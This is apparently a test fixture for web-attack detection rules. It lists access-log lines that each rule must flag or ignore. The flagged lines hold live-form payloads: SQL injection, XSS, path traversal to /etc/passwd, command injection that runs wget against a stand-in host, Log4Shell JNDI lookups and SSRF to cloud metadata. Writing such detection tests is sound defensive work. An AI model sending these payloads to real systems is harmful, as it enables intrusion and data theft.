# Events that the rules in injection.yml must match, and events that they must not match.
- rule: Path traversal in a web request
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /get?file=../../app/config HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /get?file=..%2F..%2Fapp HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /icons/.%2e/app HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /a/%252e%252e%255c%252e%252e%255cb HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /get?f=..\x5C..\x5Capp HTTP/1.1" 200 512'
    - '10.0.0.23 - - [05/Jan/2026:08:00:00 +0000] "GET /get?file=../../app/config HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /docs/../index.html HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /search?q=wait... HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /compare/v1...v2/ HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /get?file=../../app/config HTTP/1.1" 404 512'

- rule: 'Local file inclusion: system file in a web request'
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /view?page=/etc/passwd HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /view?page=%2Fetc%2Fshadow%00 HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /view?page=c:%5Cwindows%5Cwin.ini HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /view?u=file:///opt/app HTTP/1.1" 200 512'
    - '10.0.0.23 - - [05/Jan/2026:08:00:00 +0000] "GET /view?page=/etc/passwd HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /blog/etc/hosts-file-explained HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /etc/designs/site.css HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /view?page=/etc/passwd HTTP/1.1" 404 512'

- rule: Remote file inclusion in a web request
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /a.php?root=http://192.0.2.7/a.txt? HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /go?to=https://www.example.com/a.php?id=1 HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /go?to=https://www.example.com/robots.txt HTTP/1.1" 200 512'

- rule: SQL injection in a web request
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+%55NION+%53ELECT+1 HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=MScgT1IgJzEnPScx HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+UNION+ALL+SELECT+NULL,NULL HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1%27%20OR%20%271%27%3D%271 HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1%20AND%20SLEEP(5) HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=7+and+1=2 HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1/**/union/**/select/**/1 HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /login?user=admin%27-- HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /search?q=credit+union+selection HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /search?q=rock+%27n%27+roll+or+jazz HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /list?order=by+name&select=1 HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /search?q=1+or+2&page=3 HTTP/1.1" 200 512'

- rule: Cross-site scripting in a web request
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /search?q=<script>a()</script> HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /search?q=%3Cimg%20src%3Dx%20onerror%3Da()%3E HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /go?to=javascript:a() HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /search?q=%22%20onfocus%3Da() HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /js/script.js?onload=init HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /search?q=javascript+tutorial HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /search?q=a%3Cb HTTP/1.1" 200 512'

- rule: OS command injection in a web request
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /ping?host=192.0.2.1;cat+/app/key HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /ping?host=%24(whoami) HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /ping?host=a%7Cwget%20http://192.0.2.7/a HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /ping?host=a${IFS}b HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /ping?host=1;id HTTP/1.1" 200 512'
    - '10.0.0.23 - - [05/Jan/2026:08:00:00 +0000] "GET /ping?host=192.0.2.1;cat+/app/key HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /api?fields=name|id|cat HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /shop;jsessionid=A1?cat=3;id=4 HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /search?q=curl+tutorial HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /ping?host=192.0.2.1;cat+/app/key HTTP/1.1" 404 512'

- rule: 'Log4Shell: JNDI lookup in a web request'
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /?x=${jndi:ldap://192.0.2.7/a} HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /?x=%24%7B%24%7Blower%3Aj%7Dndi%3Aldap%3A%2F%2F192.0.2.7%7D HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET / HTTP/1.1" 200 512 "-" "${j${::-n}di:dns://192.0.2.7}"'
    - '10.0.0.23 - - [05/Jan/2026:08:00:00 +0000] "GET /?x=${jndi:ldap://192.0.2.7/a} HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /docs/jndi-resources.html HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /img/${name}.png HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /?x=${jndi:ldap://192.0.2.7/a} HTTP/1.1" 404 512'

- rule: 'Text4Shell: script or URL lookup in a web request'
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /?q=${script:javascript:1} HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /?q=%24%7Bdns%3Aaddress%7Cexample.net%7D HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /go?to=${url} HTTP/1.1" 200 512'

- rule: OGNL or Java expression injection in a web request
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /%24%7B%40java.lang.Runtime%40getRuntime%28%29%7D/ HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /a.action?x=%25%7B(%23a%3D1)%7D HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /a?class.module.classLoader.resources=1 HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /search?q=java.lang.RuntimeException HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /api/java/lang/Runtime.html HTTP/1.1" 200 512'

- rule: Server-side template injection in a web request
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /hello?name={{7*7}} HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /hello?name=%7B%7B%27%27.__class__%7D%7D HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /img/{{item.url}} HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /img/%7B%7Bphoto%7D%7D HTTP/1.1" 200 512'

- rule: PHP code injection in a web request
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /index.php?page=php://filter/resource=index HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /index.php?%ADd+allow_url_include%3d1 HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /a.php?x=%3C%3Fphp+1 HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /a.php?x=phpinfo() HTTP/1.1" 200 512'
    - '10.0.0.23 - - [05/Jan/2026:08:00:00 +0000] "GET /index.php?page=php://filter/resource=index HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /wiki/Solar_System_(band) HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /manual/function.eval.php HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /index.php?page=php://filter/resource=index HTTP/1.1" 404 512'

- rule: Shellshock payload in a web request
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /cgi-bin/status HTTP/1.1" 404 512 "-" "() { :; }; echo a"'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /cgi-bin/status HTTP/1.1" 200 512 "-" "Agent (1.0)"'

- rule: Server-side request forgery in a web request
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /fetch?url=http%3A%2F%2F169.254.169.254%2Flatest HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /fetch?url=gopher://10.0.0.5:6379/a HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /fetch?url=https://www.example.com/ HTTP/1.1" 200 512'

- rule: XML external entity or serialized object in a web request
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /a?xml=%3C!ENTITY%20x%20SYSTEM HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /a?state=rO0ABXNyAA HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /a?entity=customer HTTP/1.1" 200 512'

- rule: NoSQL, LDAP or prototype injection in a web request
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /login?user=ann&password[$ne]=1 HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /a?__proto__[admin]=1 HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /find?name=*)(uid=* HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /api/items?filters[price][$gt]=5 HTTP/1.1" 200 512'

- rule: HTTP header injection in a web request
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /go?to=%0d%0aSet-Cookie:a=1 HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /note?text=one%0D%0Atwo HTTP/1.1" 200 512'

- rule: Access control bypass through path confusion
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /app/..;/manager/html HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /admin.php%3Fa.php HTTP/1.1" 404 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /static/WEB-INF/web.xml HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /shop;jsessionid=A1 HTTP/1.1" 200 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /wiki/Why%3F HTTP/1.1" 200 512'

- rule: Out-of-band callback domain in a web request
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /a?u=http://abc.oast.fun/ HTTP/1.1" 404 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /recipes/french.toast.fun HTTP/1.1" 200 512'

- rule: Injection syntax in a request that the application processed
  fires:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1%20AND%201%3D1 HTTP/1.1" 200 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1%20AND%201%3D1 HTTP/1.1" 403 512'
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1 HTTP/1.1" 200 512'

- rule: Sustained injection attack on one web page
  fires:
    - - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+0=0 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+1=1 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+2=2 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+3=3 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+4=4 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+5=5 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+6=6 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+7=7 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+8=8 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+9=9 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+10=10 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+11=11 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+12=12 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+13=13 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+14=14 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+15=15 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+16=16 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+17=17 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+18=18 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+19=19 HTTP/1.1" 200 512'
  quiet:
    - - {times: 30, record: '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+AND+0=0 HTTP/1.1" 200 512'}

- rule: 'Several injection payloads for one web page'
  fires:
    - - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+OR+0=0 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+OR+1=1 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+OR+2=2 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+OR+3=3 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+OR+4=4 HTTP/1.1" 200 512'
  quiet:
    - - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+OR+0=0 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+OR+1=1 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+OR+2=2 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1+OR+3=3 HTTP/1.1" 200 512'

- rule: 'Web request with a query from an internal host'
  fires:
    - '10.0.0.5 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1%27 HTTP/1.1" 200 512'
  quiet:
    - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1%27 HTTP/1.1" 200 512'
    - '10.0.0.5 - - [05/Jan/2026:08:00:00 +0000] "GET /item?id=1 HTTP/1.1" 200 512'

- rule: 'Injection attack from an internal host'
  fires:
    - - '10.0.0.5 - - [05/Jan/2026:08:00:00 +0000] "GET /view?f=..%2F..%2Fetc/0 HTTP/1.1" 200 512'
      - '10.0.0.5 - - [05/Jan/2026:08:00:00 +0000] "GET /view?f=..%2F..%2Fetc/1 HTTP/1.1" 200 512'
      - '10.0.0.5 - - [05/Jan/2026:08:00:00 +0000] "GET /view?f=..%2F..%2Fetc/2 HTTP/1.1" 200 512'
      - '10.0.0.5 - - [05/Jan/2026:08:00:00 +0000] "GET /view?f=..%2F..%2Fetc/3 HTTP/1.1" 200 512'
      - '10.0.0.5 - - [05/Jan/2026:08:00:00 +0000] "GET /view?f=..%2F..%2Fetc/4 HTTP/1.1" 200 512'
  quiet:
    - - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /view?f=..%2F..%2Fetc/0 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /view?f=..%2F..%2Fetc/1 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /view?f=..%2F..%2Fetc/2 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /view?f=..%2F..%2Fetc/3 HTTP/1.1" 200 512'
      - '203.0.113.9 - - [05/Jan/2026:08:00:00 +0000] "GET /view?f=..%2F..%2Fetc/4 HTTP/1.1" 200 512'
